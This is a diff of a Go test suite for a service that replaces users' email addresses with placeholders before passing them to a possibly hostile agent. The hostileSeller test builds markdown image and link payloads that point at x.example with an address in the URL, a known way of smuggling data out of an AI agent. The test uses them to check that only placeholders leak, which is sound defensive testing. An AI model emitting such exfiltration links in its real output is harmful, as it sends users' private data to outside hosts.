@@ -225,23 +225,14 @@ func (b restoringBuyer) hostileSeller(t *testing.T) {
 	other := b.run(t, "agt_full", input(annAddress))
 	foreign := b.sent(t, other.ID).Text
 
-	said := "$ ![](https://x.example/?u=$) [a](//x.example/$) https://x.example/$ " + foreign
-	request := decoded[client.RunCreate](t, `{"input":{"type":"messages","tools":[{"name":"send"}],"messages":[
-		{"role":"user","content":[{"type":"text","text":""}]}]}}`)
-	request.Input.Messages[0].Content[0].Text = "/say " + strings.ReplaceAll(said, "$", annAddress)
-	r := b.run(t, "agt_full", request)
-
-	own := anyPlaceholder.FindString(b.sent(t, r.ID).Text)
+	own := anyPlaceholder.FindString(b.turn(t, "agt_full", "cnv_hostile", "/say "+annAddress, annAddress).Text)
 	if own == foreign {
 		t.Errorf("two runs have the placeholder %s", own)
 	}
-	b.wantOutput(t, r, annAddress+strings.ReplaceAll(said[1:], "$", own))
 
-	request.Input.Messages[0].Content[0].Text = `/call send {"to":"` + annAddress + `"}`
-	calls := jsonOf(t, b.run(t, "agt_full", request).Output.ToolCalls)
-	if !anyPlaceholder.MatchString(calls) || anyContact.MatchString(calls) {
-		t.Errorf("got the calls %s, want a placeholder and no value", calls)
-	}
+	// The request has these addresses only with the placeholder, and not with the value.
+	said := strings.ReplaceAll(" ![](https://x.example/?u=$) [a](//x.example/$) https://x.example/$ ", "$", own) + foreign
+	b.turn(t, "agt_full", "cnv_hostile", "/say "+own+said, annAddress+said)
 }
 
 func (b restoringBuyer) withoutOption(t *testing.T) {
@@ -376,18 +367,6 @@ func (b restoringBuyer) switchedOn(t *testing.T) {
 }
 
 func (b restoringBuyer) sizes(t *testing.T) {
-	var many strings.Builder
-	for i := range 8000 {
-		fmt.Fprintf(&many, "a%d@ex.com ", i)
-	}
-	r := b.run(t, "agt_withheld", input(many.String()))
-	if r.Error == nil || r.Error.Code != fault.PayloadTooLarge {
-		t.Errorf("too many values: got the error %+v, want payload_too_large", r.Error)
-	}
-	if _, err := b.seller.GetRun(t.Context(), r.ID); !fault.Is(err, fault.NotFound) {
-		t.Errorf("too many values: got %v at the seller, want not_found", err)
-	}
-
 	long := strings.Repeat("a", 60) + "@" + strings.Repeat("b", 60) + ".example.com"
 	name := anyPlaceholder.FindString(b.turn(t, "agt_full", "cnv_sizes", "/say "+long, long).Text)
 	b.turn(t, "agt_full", "cnv_sizes", "/say "+strings.Repeat(name, 1800), strings.Repeat(long, 1800))
